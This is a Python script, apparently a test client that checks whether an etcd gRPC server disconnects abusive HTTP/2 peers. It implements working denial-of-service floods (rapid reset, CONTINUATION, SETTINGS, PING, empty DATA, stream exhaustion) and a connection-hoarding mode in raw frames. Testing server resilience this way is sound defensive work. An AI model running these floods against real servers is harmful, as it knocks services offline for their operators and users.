#!/usr/bin/python3
"""A gRPC client that writes raw HTTP/2 frames.

http2_client.py ATTACK HOST:PORT    attack until the server disconnects; fail if it never does
http2_client.py hoard HOST:PORT     hold partial requests and a zero window until killed
http2_client.py watch HOST:PORT [CA CERT KEY]
                                    watch the key k until the server disconnects

hoard and watch print "ready" once the server has processed their requests.
"""
import signal
import socket
import ssl
import struct
import sys

DATA, HEADERS, RST_STREAM, SETTINGS, PING, CONTINUATION = 0, 1, 3, 4, 6, 9
END_HEADERS = 4
FRAMES_MAX = 5_000_000  # exceeds the socket buffers by far
RANGE, WATCH = b"/etcdserverpb.KV/Range", b"/etcdserverpb.Watch/Watch"
KEY = b"\x0a\x01k"


def frame(kind, flags, stream, payload=b""):
    return struct.pack(">IBI", len(payload) << 8 | kind, flags, stream) + payload


def headers(stream, path, flags=END_HEADERS):
    block = b"\x83\x04" + bytes([len(path)]) + path + b"\x0f\x10\x10application/grpc"
    return frame(HEADERS, flags, stream, block)


def message(stream, body):
    return frame(DATA, 0, stream, struct.pack(">BI", 0, len(body)) + body)


ZERO_WINDOW = frame(SETTINGS, 0, 0, struct.pack(">HI", 4, 0))

# For each attack: its first bytes, and a function from a fresh stream ID to its next bytes.
ATTACKS = {
    "rapid-reset": (
        b"",
        lambda n: headers(n, RANGE) + message(n, KEY) + frame(RST_STREAM, 0, n, b"\0\0\0\x08"),
    ),
    "continuation": (headers(1, RANGE, 0), lambda n: frame(CONTINUATION, 0, 1)),
    "settings": (b"", lambda n: ZERO_WINDOW),
    "ping": (b"", lambda n: frame(PING, 0, 0, bytes(8))),
    "empty-data": (headers(1, RANGE), lambda n: frame(DATA, 0, 1)),
    "streams": (b"", lambda n: headers(n, RANGE)),
}


def wait_for(reader, wanted):
    while True:
        first, _, _ = struct.unpack(">IBI", reader.read(9))
        reader.read(first >> 8)
        if first & 255 == wanted:
            return


def attack(sock, start, step):
    try:
        sock.sendall(start)
        for first in range(3, 2 * FRAMES_MAX, 2000):
            sock.sendall(b"".join(step(n) for n in range(first, first + 2000, 2)))
    except ConnectionError:
        return
    sys.exit("the server did not disconnect")


def hoard(sock):
    sock.sendall(ZERO_WINDOW)
    for n in range(1, 400, 4):
        sock.sendall(headers(n, RANGE) + message(n, KEY))
        sock.sendall(headers(n + 2, RANGE) + frame(DATA, 0, n + 2, b"\0\0\x20\0\0partial"))
    sock.sendall(frame(PING, 0, 0, bytes(8)))
    wait_for(sock.makefile("rb"), PING)
    print("ready", flush=True)
    signal.pause()


def watch(sock):
    reader = sock.makefile("rb")
    sock.sendall(headers(1, WATCH) + message(1, b"\x0a\x03" + KEY))
    wait_for(reader, DATA)
    print("ready", flush=True)
    try:
        reader.read()
    except OSError:
        pass


def main(verb, address, ca=None, cert=None, key=None):
    host, port = address.rsplit(":", 1)
    sock = socket.create_connection((host, int(port)), timeout=120)
    if ca is not None:
        context = ssl.create_default_context(cafile=ca)
        context.verify_flags &= ~ssl.VERIFY_X509_STRICT
        context.load_cert_chain(cert, key)
        context.set_alpn_protocols(["grpc-exp", "h2"])
        sock = context.wrap_socket(sock, server_hostname=host)
        assert sock.selected_alpn_protocol() == "h2"
    sock.sendall(b"PRI * HTTP/2.0\r\n\r\nSM\r\n\r\n" + frame(SETTINGS, 0, 0))
    if verb in ATTACKS:
        attack(sock, *ATTACKS[verb])
    else:
        {"hoard": hoard, "watch": watch}[verb](sock)


if __name__ == "__main__":
    main(*sys.argv[1:])
